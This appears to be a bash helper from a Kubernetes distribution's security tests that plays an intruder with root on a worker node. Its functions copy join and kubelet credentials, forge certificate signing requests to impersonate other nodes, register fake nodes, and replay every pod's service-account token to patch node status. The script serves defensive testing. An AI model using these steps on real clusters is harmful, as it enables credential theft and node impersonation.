# shellcheck shell=bash
# What someone with root on a worker can try. The test runs `bash -c TEXT intruder FUNCTION ARGUMENT...` there.
set -eu
kept=/run/intruder
export KUBECONFIG=${KUBECONFIG:-$kept/join.conf} HOME=$kept
mkdir -p $kept

# Waits for the next installation, and copies the kubeconfig that the node joins with.
keep_join_credentials() {
  until cp /run/hakube/bundle/secrets/discovery.conf $kept/join.conf 2>/dev/null; do sleep 0.1; done
}

keep_kubelet_credentials() {
  cp /var/lib/kubelet/pki/kubelet-client-current.pem $kept/kubelet.pem
  sed 's|/var/lib/kubelet/pki/kubelet-client-current.pem|/run/intruder/kubelet.pem|' /etc/kubernetes/kubelet.conf >$kept/kubelet.conf
}

# Requests a kubelet's certificate for a node, and prints it.
request_certificate() { # NODE
  local name="intruder-$RANDOM" request
  openssl ecparam -name prime256v1 -genkey -noout -out $kept/$name.key
  request=$(openssl req -new -key $kept/$name.key -subj "/O=system:nodes/CN=system:node:$1" | base64 --wrap=0)
  kubectl create --filename=- >&2 <<END
apiVersion: certificates.k8s.io/v1
kind: CertificateSigningRequest
metadata: { name: $name }
spec:
  request: $request
  signerName: kubernetes.io/kube-apiserver-client-kubelet
  usages: [digital signature, client auth]
END
  kubectl wait --for=jsonpath='{.status.certificate}' --timeout=30s "csr/$name" >&2
  kubectl get csr "$name" --output='jsonpath={.status.certificate}' | base64 --decode
}

# Asks the masters for the certificates of a new node, like a machine with the output of `hakube user-data`.
request_identity() { # NODE ADDRESS
  local request answer
  openssl ecparam -name prime256v1 -genkey -noout -out $kept/new.key
  request=$(openssl req -new -key $kept/new.key -subj "/CN=$1" | base64 --wrap=0)
  kubectl create --filename=- >&2 <<END
apiVersion: certificates.k8s.io/v1
kind: CertificateSigningRequest
metadata: { name: "$1", annotations: { hakube/addresses: "$2" } }
spec:
  request: $request
  signerName: hakube.internal/autoscaling
  usages: [digital signature, client auth]
END
  for _ in {1..90}; do
    answer=$(kubectl get csr "$1" --output='jsonpath={.status.conditions[*].message}{.status.certificate}')
    if [ -n "$answer" ]; then break; fi
    sleep 1
  done
  echo "$answer" >&2
  [[ $answer == LS0t* ]] # the start of a certificate
}

register() { # NODE
  kubectl create --filename=- <<<"{\"apiVersion\":\"v1\",\"kind\":\"Node\",\"metadata\":{\"name\":\"$1\"}}"
}

# Tries to change a node with the token of each pod on this machine.
change_node() { # NODE JSON
  local server token accepted=1
  server=$(sed -n 's/^ *server: //p' "$KUBECONFIG")
  for token in /var/lib/kubelet/pods/*/volumes/kubernetes.io~projected/*/token; do
    if curl --silent --fail-with-body --cacert /etc/kubernetes/pki/ca.crt --request PATCH --data "$2" \
      --header "Authorization: Bearer $(<"$token")" --header 'Content-Type: application/merge-patch+json' \
      "$server/api/v1/nodes/$1/status" >&2; then accepted=0; fi
  done
  return $accepted
}

"$@"
